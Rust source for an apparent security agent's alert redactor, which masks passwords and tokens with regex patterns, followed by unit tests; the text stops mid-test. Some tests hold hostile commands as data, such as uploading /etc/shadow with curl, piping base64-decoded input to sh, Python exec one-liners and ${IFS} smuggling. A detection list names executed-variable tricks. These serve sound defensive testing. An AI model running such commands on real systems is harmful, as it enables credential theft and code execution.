//! Masks passwords and tokens in alerts before they are written or sent.
//!
//! Alert content is attacker-controlled, and an attacker could try to hide a command by disguising
//! it as a secret. The built-in patterns therefore mask at most one word per secret, stopping at
//! whitespace, a quote or a shell separator. For the same reason, a secret is masked only where its
//! context identifies it, not everywhere the same string appears.
//!
//! One word can still be a path, a URL or an encoded program. Recognizable [`EVIDENCE`] is kept, and
//! a mask that hides more than a typical password shows how much it hides.

use std::collections::HashSet;
use std::ops::Range;
use std::sync::LazyLock;

use regex::bytes::{Regex, RegexBuilder};
use tiercel_panic::{contain, plant};

use crate::{Alert, FieldValue, OMITTED_CONTENT, Text};

/// The placeholder that replaces a secret.
pub const MASK: &str = "***";

/// The mask of a longer secret shows its length. Most passwords are shorter, and their length would
/// help to guess them.
const SHORT_SECRET_BYTES_MAX: usize = 19;
/// If the short secrets in a string add up to more than this, they could be the pieces of a program,
/// so their masks show their lengths too.
const SHORT_SECRETS_TOTAL_BYTES_MAX: usize = 4 * SHORT_SECRET_BYTES_MAX;

// Any HTTP input client can send arbitrary strings. These limits keep the running time linear.
/// The maximum number of field values to search for in an alert's output line. The limit applies
/// separately to paths and to values that contain a secret.
const OUTPUT_SEARCHES_MAX: usize = 64;
/// The maximum number of occurrences of one field to mask in the output.
const OCCURRENCES_MAX: usize = 8;
/// The maximum number of bytes to inspect before a secret. Also limits the length of the program
/// path that is prepended to an argument list when scanning it for secrets.
const LOOKBEHIND_BYTES: usize = 256;

/// Matches one character of a value: anything except whitespace, quotes and shell separators.
const VALUE: &str = r#"[^\s'"`;&|<>()]"#;

/// Matches a value that may also contain parentheses, but ends at a command substitution.
const SECRET: &str = r"(?:\(|\$*[{value})&&[^$]])+\$*";

/// Matches one character of a path. A comma or colon may introduce a setting, as in
/// `dir=/srv/a,password=X`.
const PATH: &str = r"[{value}&&[^,:?#]]";

/// Matches the host, port and path of a URL.
const LOCATION: &str = r"(?:[\w.-]+|\[[\w:.]+\])(?::\d+\b)?(?:/{path}*)?";

/// Matches the name of an option, variable or header that holds a secret. The name must end with a
/// word such as `password` or `token`, so `--password-file` and `PasswordAuthentication` don't
/// match.
const NAME: &str = r"(?i:[\w.-]*(?:pass(?:word|wd|phrase)|secret|token|[_.-]pass|(?:db|key|ssh|store)pass|_pwd|cli_auth|(?:[_.-]|access|account|api|app|auth|license|master|private|secret)key(?:_base)?))";

/// Matches the arguments between a program name and the option that takes a secret. Command lines
/// don't preserve quoting, so an argument can contain `&` or `;`.
const ARGUMENTS: &str = r"(?: (?:[^\n ]| [^\n&|])*?)??";

/// Matches short options and their numeric arguments.
const FLAGS: &str = r"(?: -[a-zA-Z]+| \d+)*";

/// The built-in secret patterns. Each has one capture group, which is the secret. Placeholders
/// such as `{value}` expand to the constants above.
const PATTERNS: &[&str] = &[
    // Variables, options, URL parameters, JSON fields and headers.
    r#"(?:{name}|\b(?i:pass|key|session|sessionid)|\b[Pp]wd)=\\?['"]?({secret})"#,
    r#"(?:^|\s)-{name} +['"]?([{value}(&&[^-]](?:{secret})?\$*)"#,
    r"[?&](?i:sig|(?:x-amz-|x-goog-)?signature)=({secret})",
    r#"{name}\\?['"]: ?\\?['"]({secret})"#,
    r"(?i:\b(?:x-[\w-]*(?:key|token|secret)|[a-z]+-token|api-?key|cookie)): ?({secret})",
    r"(?i:\bauthorization: ?(?:(?:apikey|basic|bearer|negotiate|token) +)?)({secret})",
    // A password in a URL. It extends to the last `@` before the path.
    r"://[^\s/:]*:([{value}()&&[^/]]+)@",
    // Programs whose option names don't indicate a secret.
    r#"\b(?:curl|etcdctl){arguments} (?:-[a-zA-Z]*u ?|--user[ =])['"]?[^\s:]*:({secret})"#,
    r#"\bcurl{arguments} (?:-[a-zA-Z]*U ?|--proxy-user[ =])['"]?[^\s:]*:({secret})"#,
    r#"\blftp{arguments} (?:-u ?|--user[ =])['"]?[^\s,]*,({secret})"#,
    r#"\b(?:mysql[a-z]*|mariadb[a-z-]*|7z[ar]?){arguments} -p['"]?({secret})"#,
    r#"\bsshpass (?:-v )?-p ?['"]?({secret})"#,
    r#"\b(?:useradd|usermod|cqlsh|rabbitmqadmin|mongo[a-z]*|(?:az|az acr|buildah|cf|docker|helm registry|nerdctl|oc|podman|skopeo) login){arguments} -p ['"]?({secret})"#,
    r#"\b(?:redis|valkey)-cli{arguments} -a ['"]?({secret})"#,
    r#"\bldap[a-z]+{arguments} -w ?['"]?({secret})"#,
    r#"\b(?:zip|unzip|bcp|sqlcmd|ipmitool|mosquitto_[a-z]+){arguments} -P ?['"]?({secret})"#,
    r#"\bsnmp(?:bulk|get|inform|set|table|trap|walk)[a-z]*{arguments} -[Ac] ?['"]?({secret})"#,
    r#"\bsnmp(?:bulk|get|inform|set|table|trap|walk)[a-z]*{arguments} -X ?['"]?({secret})"#,
    r#"\bopenssl (?:enc|dgst|(?:aes|des|sha)[\w-]*){arguments} -(?:[kK]|hmac) ['"]?({secret})"#,
    r#"\b(?:sqlplus|sqlldr|expdp|impdp|rman)(?: -\w+| target)* (?:userid=)?['"]?[\w#$]+/\\?"?([{value}()&&[^@]]+)"#,
    r#"\b(?:htpasswd|mosquitto_passwd){flags} -[[:alpha:]--n]*b[[:alpha:]--n]*{flags} {value}+ [^\s;&|<>]+ ['"]?({secret})"#,
    r#"\bhtpasswd{flags} -\w*(?:n\w*(?: -)?b|b\w*(?: -)?n)\w*{flags} \S* ['"]?({secret})"#,
    r#"\brabbitmqctl{arguments} (?:add_user|authenticate_user|change_password) \S+ ['"]?({secret})"#,
    r#"\b(?:smb|rpc)client{arguments} (?:-U ?|--user=)['"]?[^\s%]*%({secret})"#,
    r"\baws configure set {name} ({secret})",
    r#" -pass(?:in|out|word)? ['"]?pass:({secret})"#,
    r#"\becho ['"]?[^\s:]+:({secret})['"]? *\| *(?:sudo )?chpasswd"#,
    r#"\becho ['"]?({secret})['"]? *\| *sudo (?:-k )?-S"#,
    r"(?i:\b(?:identified by|password) )'({secret})",
    // GitHub, GitLab, Slack, Vault, npm, Stripe, OpenAI and Google tokens, and JSON Web Tokens.
    r"\b((?:gh[oprsu]_|github_pat_|glpat-|xox[abeprs]-|hv[bs]\.|npm_|[rs]k_live_|sk-|AIza)[A-Za-z0-9][\w-]{19,})",
    r"\b(eyJ[\w-]{8,}\.eyJ[\w-]{8,}\.[\w-]+)",
    // Our member join tokens, our other generated secrets and age identities. The prefixes stay
    // visible, so that an analyst can tell what was exposed.
    r"tiercel-join-([\w-]{16,})",
    r"\.tiercel-([0-9a-f]{16,})",
    r"AGE-SECRET-KEY-((?:PQ-)?1[0-9A-Z]{16,})",
    // Operators choose their own preloaded join tokens, so only the command identifies those.
    r#"\becho ['"]?({secret})['"]? *\| *(?:sudo )?tiercel-(?:agent|aggregator) join"#,
];

/// Tokens that are part of a URL's path, and are masked although the path is [`EVIDENCE`]: Slack,
/// Discord and Telegram credentials, our action links and JSON Web Tokens.
const URL_TOKENS: &[&str] = &[
    r#"(?:^|[\s'"=]|://)hooks\.slack\.com/services/([\w/]+)"#,
    r"://discord(?:app)?\.com/api/webhooks/\d+/([\w-]+)",
    r"/bot\d{5,}:([\w-]+)",
    r"://{value}+/actions/([\w-]{64,})",
    r"\w/(eyJ[\w-]{8,}\.eyJ[\w-]{8,}\.[\w-]+)",
];

/// Text that stays visible even where [`PATTERNS`] find a secret. The capture groups are kept.
const EVIDENCE: &[&str] = &[
    // A URL without its credentials and query. Database clients accept `?` and `#` in a password,
    // and some web clients don't need a scheme.
    r#"((?i:https?|[st]?ftps?|wss?)://)(?:[^\s/?#,;'"]*(@))?({location})"#,
    r#"://(?:[^\s/,;'"]*(@))?({location})"#,
    r"\s([a-z\d-]+\.[a-z\d.:-]+/[\w./-]*)",
    r"(@[\w-]+\.[\w.:-]+/{path}*)",
    // File paths. A leading slash isn't enough, because a Base64 secret can have one.
    r#"(?:^|[\s'"`=;&|<>(])(@?(?:~|\.\.?|/(?:s?bin|boot|dev|etc|home|lib|mnt|opt|proc|root|run|srv|sys|tmp|usr|var))/{path}*|/[\w./-]*=[\w./]{path}*)"#,
    r#"-key[ ='"]+(/{path}+)"#,
    r"(/\.\./{path}*)",
    // Function calls.
    r#"\b((?:[a-z_]\w*\.[\w.]+|__import__|eval|exec|open|require|system)\((?:[\w.($]*['")])+)"#,
    // Options of `find` that look like `mysql -pPASSWORD`.
    r" (-p(?:ath|erm|rint[0f]?|rune))(?:\s|$)",
    // An alert is redacted twice if an agent posts it to the HTTP input.
    r"(\*\*\*\[\d+-bytes\])",
];

/// Code that runs the content of variables. The capture groups contain their names.
const EXECUTED_VARIABLES: &[&str] = &[
    r"\b(?:eval|exec|system)\(([\w.()+$]+)",
    r#"(?:\beval |sh -c |; ?|[&|] )"?(\$[\w${}]+)"#,
    r#"\becho "?(\$[\w${}]+)"? ?\|(?: ?(?:base64|xxd) [\w -]+\|)? ?(?:ba|da)?sh\b"#,
];

/// The built-in patterns. They're compiled on the first alert, so an idle agent doesn't pay for
/// them.
static BUILTIN: LazyLock<BuiltinPatterns> = LazyLock::new(BuiltinPatterns::compile);

struct BuiltinPatterns {
    /// The union of `patterns` and `url_tokens`. Most strings contain no secrets and need only this
    /// search.
    any: Regex,
    patterns: Vec<Regex>,
    url_tokens: Vec<Regex>,
    evidence: Regex,
    executed_variables: Regex,
    /// [`NAME`], anchored at both ends.
    name: Regex,
}

impl BuiltinPatterns {
    fn compile() -> Self {
        let compile = |template: &str| {
            let pattern = template
                .replace("{secret}", SECRET)
                .replace("{location}", LOCATION)
                .replace("{path}", PATH)
                .replace("{value}", VALUE)
                .replace("{name}", NAME)
                .replace("{arguments}", ARGUMENTS)
                .replace("{flags}", FLAGS);
            let regex = RegexBuilder::new(&pattern).unicode(false).build();
            regex.expect("the built-in patterns are valid")
        };

        Self {
            any: compile(&[PATTERNS, URL_TOKENS].concat().join("|")),
            patterns: PATTERNS.iter().copied().map(compile).collect(),
            url_tokens: URL_TOKENS.iter().copied().map(compile).collect(),
            evidence: compile(&EVIDENCE.join("|")),
            executed_variables: compile(&EXECUTED_VARIABLES.join("|")),
            name: compile("^{name}$"),
        }
    }

    fn find(&self, text: &str) -> Vec<Range<usize>> {
        if !self.any.is_match(text.as_bytes()) {
            return Vec::new();
        }

        let evidence = captured_ranges(&self.evidence, text);
        let executed: HashSet<&str> = captured_ranges(&self.executed_variables, text)
            .into_iter()
            .filter_map(|code| text.get(code))
            .flat_map(identifiers)
            .collect();

        let mut secrets = Vec::new();
        for pattern in &self.url_tokens {
            secrets.extend(captured_ranges(pattern, text));
        }
        for pattern in &self.patterns {
            for value in captured_ranges(pattern, text) {
                let variable = text.get(..value.start).and_then(assigned_variable);
                if !variable.is_some_and(|name| executed.contains(name)) {
                    let secret = trim_closing_parentheses(text, truncate_at_expansion(text, value));
                    secrets.extend(subtract(secret, &evidence));
                }
            }
        }
        secrets
    }
}

/// A user-defined regex for additional secrets. Its capture groups are masked, or the entire match
/// if it has no groups.
#[derive(Debug, Clone)]
pub struct SecretPattern(regex::Regex);

impl SecretPattern {
    /// Compiles a pattern.
    ///
    /// # Errors
    ///
    /// Fails if `pattern` is not a valid regex.
    pub fn new(pattern: &str) -> Result<Self, regex::Error> {
        regex::Regex::new(pattern).map(Self)
    }

    fn find_in(&self, text: &str, secrets: &mut Vec<Range<usize>>) {
        let has_groups = self.0.captures_len() > 1;
        for captures in self.0.captures_iter(text) {
            let parts = captures.iter().skip(usize::from(has_groups)).flatten();
            secrets.extend(parts.map(|part| part.range()));
        }
    }
}

impl PartialEq for SecretPattern {
    fn eq(&self, other: &Self) -> bool {
        self.0.as_str() == other.0.as_str()
    }
}

/// Masks secrets that match the built-in or user-defined patterns.
#[derive(Debug, Clone, Default, PartialEq)]
pub struct Redactor {
    pub user_patterns: Vec<SecretPattern>,
}

impl Redactor {
    /// Masks secrets in an alert's output, fields and command lines.
    pub fn redact(&self, alert: &mut Alert) {
        let rule = alert.rule.clone();
        if contain(format_args!("alert for rule {rule}"), || {
            self.mask_alert(alert)
        })
        .is_err()
        {
            *alert = alert.minimal();
        }
    }

    fn mask_alert(&self, alert: &mut Alert) {
        plant("redaction", &alert.output);

        // An output format such as `secret=%ka.target.name` produces what looks like a secret, but
        // `secret` is only a field label there, so don't mask the value.
        let output = &*alert.output;
        let mut output_secrets = BUILTIN.find(output);
        if !output_secrets.is_empty() {
            let field_values = string_values(&alert.fields);
            output_secrets.retain(|secret| !is_labeled_field(output, secret, &field_values));
        }

        // Some secrets can only be recognized from the field name or the program name, and the
        // output line may include neither. Find these secrets in each field, and mask them wherever
        // the field's value appears in the output line too.
        let programs = program_names(alert);
        let mut remaining_searches = 0..OUTPUT_SEARCHES_MAX;
        for (name, value) in &mut alert.fields {
            visit_strings(value, &mut |text| {
                let secrets = self.find_in_field(name, text, &programs);
                if !secrets.is_empty() && remaining_searches.next().is_some() {
                    for (start, _) in output.match_indices(&**text).take(OCCURRENCES_MAX) {
                        let shifted = secrets
                            .iter()
                            .map(|span| start + span.start..start + span.end);
                        output_secrets.extend(shifted);
                    }
                }
                if let Some(masked) = mask_ranges(text, secrets) {
                    *text = masked.into();
                }
            });
        }
        if !output_secrets.is_empty() {
            keep_paths(alert, &mut output_secrets);
        }
        output_secrets.extend(self.find_user_defined(output));
        if let Some(masked) = mask_ranges(output, output_secrets) {
            alert.output = masked.into();
        }

        for process in &mut alert.processes {
            if let Some(masked) = self.mask(&process.command_line) {
                process.command_line = masked.into();
            }
        }
    }

    /// Returns `text` with its secrets masked, or `None` if there are no secrets.
    pub fn mask(&self, text: &str) -> Option<String> {
        contain("command line", || mask_ranges(text, self.find(text)))
            .unwrap_or_else(|_| Some(OMITTED_CONTENT.to_owned()))
    }

    /// Like [`Self::mask`], for a file path or hostname. Only user-defined patterns apply, because
    /// an attacker can choose a name that looks like a secret.
    pub fn mask_path(&self, path: &str) -> Option<String> {
        contain("path", || mask_ranges(path, self.find_user_defined(path)))
            .unwrap_or_else(|_| Some(OMITTED_CONTENT.to_owned()))
    }

    /// Like [`Self::find`], but also uses the field name and the alert's program names as context.
    fn find_in_field(&self, name: &str, text: &str, programs: &[Text]) -> Vec<Range<usize>> {
        if is_path_field(name) {
            return self.find_user_defined(text);
        }

        let mut secrets = self.find(text);
        if !text.is_empty() && is_secret_field(name) {
            secrets.push(0..text.len());
        }

        // Whether `-pX` is a password depends on the program. Argument list fields such as
        // `proc.args` omit the program, so prepend each candidate before searching.
        for program in programs.iter().filter(|_| name.ends_with("args")) {
            let start = program.len() + " ".len();
            let command_secrets = self.find(&format!("{program} {text}"));
            let in_text = command_secrets
                .into_iter()
                .filter(|secret| secret.start >= start);
            secrets.extend(in_text.map(|secret| secret.start - start..secret.end - start));
        }
        secrets
    }

    /// Returns the byte ranges of the secrets in `text`. The ranges are unordered and may overlap.
    fn find(&self, text: &str) -> Vec<Range<usize>> {
        let mut secrets = BUILTIN.find(text);
        secrets.extend(self.find_user_defined(text));
        secrets
    }

    fn find_user_defined(&self, text: &str) -> Vec<Range<usize>> {
        let mut secrets = Vec::new();
        for pattern in &self.user_patterns {
            pattern.find_in(text, &mut secrets);
        }
        secrets
    }
}

/// Returns the names and executable paths of the alert's processes. Returns an empty list if the
/// alert has no argument list field, such as `proc.args`.
fn program_names(alert: &Alert) -> Vec<Text> {
    if !alert.fields.iter().any(|(name, _)| name.ends_with("args")) {
        return Vec::new();
    }

    let fields = ["proc.name", "proc.exe", "proc.exepath"].map(|name| alert.field(name));
    let from_fields = fields.into_iter().flatten().map(ToString::to_string);
    let from_processes = alert
        .processes
        .iter()
        .map(|process| process.exe_path.clone());
    let programs = from_fields.map(Text::from).chain(from_processes);
    programs
        .filter(|program| program.len() <= LOOKBEHIND_BYTES)
        .collect()
}

fn visit_strings(value: &mut FieldValue, visit: &mut impl FnMut(&mut Text)) {
    if let FieldValue::Text(text) = value {
        visit(text);
    } else if let FieldValue::List(items) = value {
        items.iter_mut().for_each(|item| visit_strings(item, visit));
    }
}

fn captured_ranges(regex: &Regex, text: &str) -> Vec<Range<usize>> {
    let mut ranges = Vec::new();
    // Most patterns don't match, and `captures_iter` would allocate for each of them.
    if regex.is_match(text.as_bytes()) {
        for captures in regex.captures_iter(text.as_bytes()) {
            ranges.extend(captures.iter().skip(1).flatten().map(|group| group.range()));
        }
    }
    ranges
}

fn identifiers(code: &str) -> impl DoubleEndedIterator<Item = &str> {
    code.split(|character: char| !character.is_ascii_alphanumeric() && character != '_')
        .filter(|word| !word.is_empty())
}

/// Returns `name` if the text before a value ends with `name=`.
fn assigned_variable(before: &str) -> Option<&str> {
    let assignment = before.trim_end_matches(['\'', '"', '\\']);
    identifiers(assignment.strip_suffix('=')?).next_back()
}

/// Returns the parts of `secret` outside the sorted, disjoint ranges in `kept`.
fn subtract(mut secret: Range<usize>, kept: &[Range<usize>]) -> Vec<Range<usize>> {
    let first = kept.partition_point(|range| range.end <= secret.start);
    let mut parts = Vec::new();
    for range in kept[first..]
        .iter()
        .take_while(|range| range.start < secret.end)
    {
        parts.push(secret.start..range.start);
        secret.start = range.end;
    }
    parts.push(secret);
    parts.retain(|part| !part.is_empty());
    parts
}

/// Excludes parentheses that belong to the surrounding text, as in `(token=X)`.
fn trim_closing_parentheses(text: &str, secret: Range<usize>) -> Range<usize> {
    let Some(value) = text.get(secret.clone()) else {
        return secret;
    };
    let opened = value.matches('(').count();
    let unmatched = value.matches(')').count().saturating_sub(opened);
    let trailing = value.len() - value.trim_end_matches(')').len();
    secret.start..secret.end - unmatched.min(trailing)
}

/// Truncates a secret's range at `$(`, `${`, `$IFS` or a comma inside braces. The shell can expand
/// these into additional words, which could form a command that must remain visible.
fn truncate_at_expansion(text: &str, secret: Range<usize>) -> Range<usize> {
    let (Some(before), Some(value)) = (text.get(..secret.start), text.get(secret.clone())) else {
        return secret;
    };
    let word_before = before.bytes().rev().take(LOOKBEHIND_BYTES);
    let is_in_braces = word_before
        .take_while(|byte| !b" '\"".contains(byte))
        .any(|byte| byte == b'{');

    let comma = value.find(',').filter(|_| is_in_braces);
    let with_next_byte = text.get(secret.start..=secret.end).unwrap_or(value);
    let ends = [
        with_next_byte.find("$("),
        value.find("${"),
        value.find("$IFS"),
        comma,
    ];
    let length = ends.into_iter().flatten().min().unwrap_or(value.len());
    secret.start..secret.start + length
}

/// Returns whether a field holds a file path, a program name or a hostname. `proc.exe` doesn't,
/// because a process can put its entire command line there.
fn is_path_field(field: &str) -> bool {
    let name = field.split_once('[').map_or(field, |(name, _)| name);
    let Some((class, attribute)) = name.split_once('.') else {
        return false;
    };
    // Correlation alerts have fields such as `step1.proc.cwd`.
    let in_step = attribute
        .split_once('.')
        .filter(|_| class.starts_with("step"));

    match in_step.unwrap_or((class, attribute)) {
        ("dns" | "fd" | "fdlist" | "fs" | "indicator", _) => true,
        ("proc", "cwd" | "directory" | "script") => true,
        ("proc" | "evt", attribute) => ["name", "path", "program"]
            .iter()
            .any(|suffix| attribute.ends_with(suffix)),
        _ => false,
    }
}

/// Returns whether a field name, such as `proc.env[DB_PASSWORD]` or `api_key`, marks the entire
/// value as a secret. Dotted names such as `proc.key` are built into the rule language and aren't
/// treated as secrets.
fn is_secret_field(field: &str) -> bool {
    let argument = field
        .strip_suffix(']')
        .and_then(|rest| rest.rsplit_once('['));
    let name = argument.map_or(field, |(_, argument)| argument);
    !name.contains('.') && BUILTIN.name.is_match(name.as_bytes())
}

fn string_values(fields: &[(Text, FieldValue)]) -> HashSet<&str> {
    let values = fields.iter().filter_map(|(_, value)| {
        let FieldValue::Text(text) = value else {
            return None;
        };
        Some(&**text)
    });
    values.collect()
}

/// Returns whether a range of the output follows `label=` and equals a field's entire value.
fn is_labeled_field(output: &str, value: &Range<usize>, field_values: &HashSet<&str>) -> bool {
    let text = output.get(value.clone());
    label_start(output, value.start).is_some()
        && text.is_some_and(|text| field_values.contains(text))
}

/// Returns the position of the `label=` that precedes a value in the output.
fn label_start(output: &str, value_start: usize) -> Option<usize> {
    let before = output.get(..value_start)?.strip_suffix('=')?;
    let word = before.bytes().rev().take(LOOKBEHIND_BYTES);
    let start = before.len() - word.take_while(|byte| !b" (".contains(byte)).count();

    // Don't mistake an option for a label, as in `--user deploy --password=deploy`.
    let mut label = before.as_bytes()[start..].iter();
    label
        .all(|byte| byte.is_ascii_lowercase() || *byte == b'_')
        .then_some(start)
}

/// Drops the secrets that would hide a path field, or part of one, in the output line.
fn keep_paths(alert: &Alert, secrets: &mut Vec<Range<usize>>) {
    let fields = alert.fields.iter().filter(|(name, _)| is_path_field(name));
    for (_, path) in fields.take(OUTPUT_SEARCHES_MAX) {
        let FieldValue::Text(path) = path else {
            continue;
        };
        for (start, _) in alert.output.match_indices(&**path).take(OCCURRENCES_MAX) {
            let labeled_start = label_start(&alert.output, start).unwrap_or(start);
            let end = start + path.len();

            // A password can equal a program name, as in `password=postgres`.
            secrets.retain(|secret| {
                let is_inside = labeled_start <= secret.start && secret.end <= end;
                !is_inside || secret.start == start
            });
        }
    }
}

/// Replaces the given ranges with [`MASK`]. Returns `None` if there is nothing to replace.
fn mask_ranges(text: &str, mut secrets: Vec<Range<usize>>) -> Option<String> {
    secrets.retain(|secret| !secret.is_empty());
    if secrets.is_empty() {
        return None;
    }
    secrets.sort_by_key(|secret| secret.start);
    secrets.dedup_by(|next, previous| {
        let overlaps = next.start < previous.end;
        if overlaps {
            previous.end = previous.end.max(next.end);
        }
        overlaps
    });

    let lengths = secrets.iter().map(Range::len);
    let short_total: usize = lengths
        .filter(|length| *length <= SHORT_SECRET_BYTES_MAX)
        .sum();
    let unmarked_bytes_max = if short_total > SHORT_SECRETS_TOTAL_BYTES_MAX {
        MASK.len()
    } else {
        SHORT_SECRET_BYTES_MAX
    };

    // The built-in patterns match bytes, so nothing guarantees that a range holds whole characters.
    let text = text.as_bytes();
    let mut masked = Vec::with_capacity(text.len());
    let mut copied_up_to = 0;
    for secret in secrets {
        masked.extend(&text[copied_up_to..secret.start]);
        masked.extend(MASK.bytes());
        if secret.len() > unmarked_bytes_max {
            masked.extend(format!("[{}-bytes]", secret.len()).bytes());
        }
        copied_up_to = secret.end;
    }
    masked.extend(&text[copied_up_to..]);
    Some(String::from_utf8_lossy(&masked).into_owned())
}

#[cfg(test)]
mod tests {
    use proptest::prelude::*;

    use super::*;
    use crate::{Priority, ProcessSummary, Timestamp};

    fn masked(text: &str) -> String {
        let masked = Redactor::default().mask(text);
        masked.unwrap_or_else(|| text.to_owned())
    }

    #[test]
    fn masks_only_the_secret() {
        // `@@` is a placeholder for the secret.
        for template in [
            "curl -s -u deploy:@@ https://example.org/",
            "curl -su 'deploy:@@' https://example.org/",
            "curl --user=deploy:@@",
            "curl -H Authorization: Bearer @@ -o x",
            "curl -H 'X-Api-Key: @@' -H 'PRIVATE-TOKEN: @@'",
            "curl https://example.org/?user=a&access_token=@@&page=2",
            r#"curl -d {"user":"a","password":"@@"} example.org"#,
            "git clone https://deploy:@@@example.org/a@b",
            "redis-cli -u redis://:@@@db/0",
            "mysql -h db -uroot -p@@ shop",
            "curl https://example.org/?a=1&b=2 -u deploy:@@",
            "mysql -e select 1; -p@@",
            "psql postgres://shop@example.org:@@@db/shop",
            "app Server=db;Pwd=@@;Port=1",
            "aws configure set aws_secret_access_key @@",
            "mysqldump --password=@@ shop",
            "app --db-password @@ --port 80",
            "app --api-key @@",
            "env PGPASSWORD=@@ MYSQL_PWD=@@ AWS_SECRET_ACCESS_KEY=@@ DB_PASS=@@ psql",
            "java -Dspring.datasource.password=@@ -jar shop.jar",
            "sh -c TOKEN=\"@@\" ./deploy",
            "sshpass -p @@ ssh -p 22 host",
            "docker login -u ci -p @@ registry.example.org",
            "redis-cli -h db -a @@ ping",
            "ldapsearch -x -D admin -w @@ -b dc=example",
            "smbclient //files/share -U ann%@@",
            "openssl enc -aes256 -pass pass:@@ -in a",
            "keytool -list -storepass @@",
            "sh -c echo ann:@@ | chpasswd",
            "sh -c echo '@@' | sudo -S id",
            "sudo sh -c 'echo @@ | tiercel-aggregator join --server a:2802'",
            "sh -c echo @@ | sudo tiercel-agent join --server a:2802",
            "psql -c ALTER USER shop WITH PASSWORD '@@'",
            "mysql -p@@ shop; mkdir -pv a",
            "curl -u a:@@ -U b:@@ example.org",
            "az login -u ann -p @@",
            "ipmitool -H bmc -U admin -P @@ power status",
            "snmpwalk -v3 -a SHA -A @@ -x AES -X @@ switch",
            "snmpget -v2c -c @@ switch",
            "htpasswd -b users ann @@",
            "htpasswd -c -bB -C 10 /etc/users ann @@",
            "htpasswd -nb ann @@ next",
            "rabbitmqctl -n a add_user ann @@",
            "mosquitto_pub -u ann -P @@ -t a",
            "etcdctl --user root:@@ get a",
            "lftp -u ann,@@ example.org",
            "tailscale up --authkey=@@",
            "curl https://example.org/a?sv=1&sig=@@&X-Amz-Signature=@@",
            "openssl enc -aes256 -k @@ -in a",
            "helm install --set url=https://example.org/a,password=@@",
            "app jdbc:sqlserver://db;password=@@",
            "npm config set //example.org/:_authToken=@@",
            "sh -c key=$(TOKEN=@@ fetch)",
            "sh -c TOKEN=@@; eval $setup; deploy $TOKEN",
        ] {
            for secret in [
                "hunter2",
                "p4$$w0rd!#%^*_+=ä",
                "a@b",
                "(a",
                "a(b",
                "a(b)",
                "a)b$",
            ] {
                let text = template.replace("@@", secret);
                assert_eq!(masked(&text), template.replace("@@", MASK));
            }
        }
    }

    #[test]
    fn recognizes_tokens_by_format() {
        let random = "a1".repeat(18);
        for token in [
            format!("ghp_{random}"),
            format!("xoxb-{random}"),
            format!("eyJ{random}.eyJ{random}.{random}"),
        ] {
            let expected = format!("deploy ***[{}-bytes] now", token.len());
            assert_eq!(masked(&format!("deploy {token} now")), expected);
        }
    }

    #[test]
    fn recognizes_our_own_secrets_in_any_command() {
        for (template, secret) in [
            (r"printf %s\ntiercel-join-@@:MIIB >token", "Ab-_9".repeat(8)),
            ("deploy ada.tiercel-@@ now", "0f".repeat(16)),
            ("open https://a/login#link=ada.tiercel-@@", "0f".repeat(16)),
            ("curl https://a/tiercel/actions/@@", "Ab-_9".repeat(16)),
            ("echo AGE-SECRET-KEY-@@ >identity", "1QZ".repeat(20)),
            ("echo AGE-SECRET-KEY-@@", format!("PQ-{}", "1QZ".repeat(20))),
        ] {
            let text = template.replace("@@", &secret);
            let mask = format!("***[{}-bytes]", secret.len());
            assert_eq!(masked(&text), template.replace("@@", &mask));
        }
    }

    #[test]
    fn keeps_ordinary_arguments() {
        for text in [
            "cat /etc/passwd /etc/shadow",
            "passwd ann",
            "ssh -o PasswordAuthentication=no -o StrictHostKeyChecking=no -p 22 host",
            "docker run -u 1000:1000 -p 80:80 -v /etc/passwd:/etc/passwd nginx",
            "docker login --password-stdin registry.example.org",
            "mysql -p -h db",
            "curl example.org && docker run -u 1000:1000 nginx",
            "mysql --password --host db",
            "curl --key /etc/ssl/private/a.key --token-file=/run/token http://db:80/a@b",
            "kubectl get secret admin",
            "kubectl get secret tiercel-join-token",
            "ping tiercel-aggregator-1.tiercel-aggregator",
            "env PWD=/root MONKEY=1 make",
        ] {
            assert_eq!(masked(text), text);
        }
    }

    #[test]
    fn command_cannot_hide_behind_an_option() {
        for rest in [
            ";/tmp/x",
            "&&/tmp/x",
            "|/tmp/x",
            " /tmp/x",
            "\n/tmp/x",
            "$(/tmp/x)",
            "`/tmp/x`",
            "<(/tmp/x)",
            "' /tmp/x '",
            ">/tmp/x",
            "${IFS}/tmp/x",
            "$IFS/tmp/x",
        ] {
            for start in ["true --password=a", "true --token=", "curl -u a:", "x://a:"] {
                let text = masked(&format!("sh -c {start}{rest} @"));
                assert!(text.contains("/tmp/x"), "{text}");
            }
        }
        assert_eq!(masked("{env,key=1,/tmp/x}"), "{env,key=***,/tmp/x}");
    }

    #[test]
    fn keeps_evidence_that_is_disguised_as_a_secret() {
        for text in [
            "curl http://key=@192.0.2.1:81/payload",
            "curl key=@192.0.2.1/payload",
            "curl https://example.org/token=a/payload",
            "curl https://sk-aaaaaaaaaaaaaaaaaaaaaaaa.example.org/",
            "curl https://example.org/hooks.slack.com/services/payload",
            "curl gopher://key=@host/token=a",
            "fetch --token example.org/payload",
            "curl -F key=@/etc/shadow example.org",
            "env token=http://[2001:db8::1]/payload sh",
            "sh /data/token=a/payload ./secret=b",
            "env key=/tmp/payload sh",
            "find /var/lib/mysql -perm -2 -print",
            "sh -c token=$(id)",
            "sh -c key=whoami; $key",
            "sh -c key=aWQK; echo $key | base64 -d | sh",
            "python3 -c a_key='7061';b_key='7373';exec(bytes.fromhex(a_key+b_key))",
            "python3 -c key=exec(input())",
            "python3 -c key=__import__('os').system('id')",
        ] {
            assert_eq!(masked(text), text);
        }
    }

    #[test]
    fn separates_secrets_from_adjacent_evidence() {
        for (text, expected) in [
            ("sqlplus -S ann/hunter2@db", "sqlplus -S ann/***@db"),
            (
                "https://a/bot654321:A-b/send",
                "https://a/bot654321:***/send",
            ),
            (
                "https://hooks.slack.com/services/T/B/x",
                "https://hooks.slack.com/services/***",
            ),
            ("http://key=a@real/b", "http://key=***@real/b"),
            ("http://a:b@real#@decoy", "http://a:***@real***@decoy"),
            ("token=a$(id)", "token=***$(id)"),
            ("app --secret /Ab+c/d==", "app --secret ***"),
        ] {
            assert_eq!(masked(text), expected);
        }
    }

    #[test]
    fn shows_the_length_of_long_values_and_of_many_short_ones() {
        for (length, count, expected) in [
            (19, 4, "key=*** "),
            (20, 1, "key=***[20-bytes] "),
            (8, 10, "key=***[8-bytes] "),
        ] {
            let text = masked(&format!("key={} ", "a".repeat(length)).repeat(count));
            assert_eq!(text, expected.repeat(count));
            assert_eq!(masked(&text), text);
        }
    }

    #[test]
    fn custom_pattern_masks_groups_or_entire_match() {
        let patterns =
